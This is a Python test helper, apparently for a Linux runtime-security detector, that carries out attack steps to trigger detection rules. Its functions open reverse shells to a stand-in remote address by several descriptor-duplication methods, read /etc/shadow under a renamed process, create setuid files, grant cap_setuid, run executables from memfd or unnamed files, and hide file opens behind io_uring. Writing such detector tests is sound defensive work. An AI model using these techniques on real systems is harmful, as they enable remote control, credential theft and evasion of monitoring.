"""Usage: techniques.py FUNCTION [ARGUMENT...]

Attack steps that cannot be written in shell.
"""

import ctypes
import errno
import fcntl
import mmap
import os
import socket
import struct
import sys

REMOTE = ("203.0.113.9", 4711)
AT_FDCWD = -100
TIMEOUT_SECONDS = 10 * int(os.environ.get("TIERCEL_TEST_SLOWDOWN", 1))
libc = ctypes.CDLL(None, use_errno=True)
IS_ARM64 = os.uname().machine == "aarch64"
UNSHARE, MOUNT, LINKAT, RENAMEAT2, FANOTIFY_INIT, BPF = (
    (97, 40, 37, 276, 262, 280) if IS_ARM64 else (272, 165, 265, 316, 300, 321)
)


def syscall(*arguments):
    result = libc.syscall(
        *[ctypes.c_long(arg) if isinstance(arg, int) else arg for arg in arguments]
    )
    if result < 0:
        raise OSError(ctypes.get_errno(), f"system call {arguments[0]} failed")
    return result


def setup_io_uring():
    """Returns a function that submits one io_uring request."""
    parameters = (ctypes.c_uint32 * 30)()
    descriptor = syscall(425, 1, parameters)  # io_uring_setup
    tail = parameters[11]
    queue, entries = mmap.mmap(descriptor, tail + 4), mmap.mmap(descriptor, 64, offset=0x10000000)

    def submit(operation, flags, fd, offset, address):
        struct.pack_into("BBHiQQ", entries, 0, operation, flags, 0, fd, offset, address)
        struct.pack_into("I", queue, tail, 1)
        syscall(426, descriptor, 1, 0, 0, 0, 0)  # io_uring_enter

    return submit


def open_silently(path, flags=0):
    """Opens a file with an io_uring request that posts no completion on success."""
    openat, skip_success = 18, 64
    path = ctypes.create_string_buffer(path.encode())
    setup_io_uring()(openat, skip_success | int(flags), AT_FDCWD, 0, ctypes.addressof(path))


def service(command):
    """Runs a shell command the way that a server with a command injection flaw would."""
    syscall(UNSHARE, 0x40000000)  # CLONE_NEWNET
    with socket.create_server(("", 8000)):
        os.system(command)


def remote(script):
    serve_at(*REMOTE, script)


def serve_at(host, port, script):
    """Runs a script in a network namespace where $HOST:$PORT sends `exit` to the first client."""
    syscall(UNSHARE, 0x40000000)  # CLONE_NEWNET
    os.system(f"ip addr add {host}/32 dev lo; ip link set lo up")
    server = socket.socket(socket.AF_INET)
    server.bind((host, int(port)))
    # Listen in a separate process, so that the script doesn't descend from a server.
    if not os.fork():
        server.listen()
        os._exit(0)
    os.wait()
    if not os.fork():
        os.environ.update(HOST=host, PORT=str(port), no_proxy="*")
        os.execlp("timeout", "timeout", str(TIMEOUT_SECONDS), "bash", "-c", script)
    server.settimeout(TIMEOUT_SECONDS)
    with server.accept()[0] as client:
        client.send(b"exit\n")
    os.wait()


def shell_via(method):
    """Starts a shell with a socket as stdin, by closing fd 0 so the next descriptor reuses it."""
    fd = socket.create_connection(REMOTE).detach()
    left, right = socket.socketpair()
    server = socket.create_server((REMOTE[0], 0))
    client = socket.create_connection(server.getsockname())
    pidfd, submit = os.pidfd_open(os.getpid()), setup_io_uring()
    # The redirection rule only matches once both stdin and stdout are redirected. Redirect stdout
    # first, so that the method under test triggers the rule.
    if method.startswith(("dup", "fcntl")):
        os.dup2(fd, 1)
    os.close(0)
    if method == "dup":
        libc.dup(fd)
    elif method in ("dup2", "dup3"):
        os.dup2(fd, 0, inheritable=method == "dup2")
    elif method in ("fcntl", "fcntl_cloexec"):
        fcntl.fcntl(fd, fcntl.F_DUPFD if method == "fcntl" else fcntl.F_DUPFD_CLOEXEC, 0)
    elif method == "socket":
        socket.create_connection(server.getsockname()).detach()
    elif method == "accept":
        server.accept()[0].detach()
    elif method == "pidfd_getfd":
        syscall(438, pidfd, fd, 0)
    elif method == "scm_rights":
        socket.send_fds(left, [b"x"], [fd])
        socket.recv_fds(right, 1, 1)
    elif method == "io_uring":
        submit(13, 0, server.fileno(), 0, 0)  # accept
    elif method == "socketpair":
        libc.dup(left.fileno())
    client.close()
    os.set_inheritable(0, True)
    os.execlp("sh", "sh", "-i" if method == "socketpair" else "-s")


def fast_open():
    socket.socket().sendto(b"x", socket.MSG_FASTOPEN, REMOTE)


def multipath():
    """Connects over MPTCP, or over TCP if the kernel lacks MPTCP or has it disabled."""
    setting = "/proc/sys/net/mptcp/enabled"
    is_enabled = os.path.exists(setting) and int(open(setting).read())
    socket.socket(proto=262 if is_enabled else 0).connect(REMOTE)


def link_unnamed(path):
    """Creates a file with O_TMPFILE, then links it at `path`."""
    try:
        fd = os.open("/", os.O_TMPFILE | os.O_WRONLY)
    except OSError as error:
        # overlayfs doesn't support O_TMPFILE before Linux 6.10.
        if error.errno != errno.EOPNOTSUPP:
            raise
        syscall(MOUNT, b"none", os.path.dirname(path).encode(), b"tmpfs", 0, None)
        fd = os.open(os.path.dirname(path), os.O_TMPFILE | os.O_WRONLY)
    syscall(LINKAT, fd, b"", AT_FDCWD, path.encode(), 0x1000)  # AT_EMPTY_PATH


def exchange(first, second):
    syscall(RENAMEAT2, AT_FDCWD, first.encode(), AT_FDCWD, second.encode(), 2)  # RENAME_EXCHANGE


def creat(path):
    """Calls creat(2). On arm64, which lacks that syscall, calls libc's openat-based version."""
    assert (
        libc.creat(path.encode(), 0o755) if IS_ARM64 else syscall(85, path.encode(), 0o755)
    ) >= 0


def fanotify():
    syscall(FANOTIFY_INIT, 0, 0)


def set_capability(path):
    """Equivalent to `setcap cap_setuid+ep`."""
    revision_2_effective, cap_setuid = 0x02000001, 1 << 7
    os.setxattr(
        path, "security.capability", struct.pack("<5I", revision_2_effective, cap_setuid, 0, 0, 0)
    )


def load_bpf():
    """Loads a socket filter that returns 0, without attaching it."""
    code = ctypes.create_string_buffer(struct.pack("<QQ", 0xB7, 0x95))
    license_name = ctypes.create_string_buffer(b"GPL")
    attributes = struct.pack("IIQQ", 1, 2, ctypes.addressof(code), ctypes.addressof(license_name))
    syscall(BPF, 5, attributes, len(attributes))  # BPF_PROG_LOAD


def write_executable(fd):
    """Writes an executable to `fd` and returns a path that can be passed to exec."""
    os.write(fd, open("/bin/true", "rb").read())
    os.dup2(os.open(f"/proc/self/fd/{fd}", os.O_RDONLY), fd)
    return f"/proc/self/fd/{fd}"


def load_memfd():
    """Runs an executable from a memfd by passing it to the dynamic loader."""
    loader = "/lib/ld-linux-aarch64.so.1" if IS_ARM64 else "/lib64/ld-linux-x86-64.so.2"
    os.execl(loader, "x", write_executable(os.memfd_create("x")))


def run_unnamed():
    os.execl(write_executable(os.open(".", os.O_TMPFILE | os.O_WRONLY, 0o700)), "x")


def read_shadow_as(name):
    """Renames this process to `name`, then opens /etc/shadow in a child."""
    libc.prctl(15, name.encode())  # PR_SET_NAME
    os.wait() if os.fork() else open("/etc/shadow")


def setuid_via(method):
    """Creates an empty setuid file. Falls back to fchmodat on kernels without fchmodat2."""
    if method == "open":
        os.open(method, os.O_CREAT, 0o4755)
    elif method == "mknod":
        os.mknod(method, 0o104755)
    else:
        os.mknod(method)
        if libc.syscall(452, AT_FDCWD, method.encode(), 0o4755, 0):
            os.chmod(method, 0o4755)


globals()[sys.argv[1]](*sys.argv[2:])
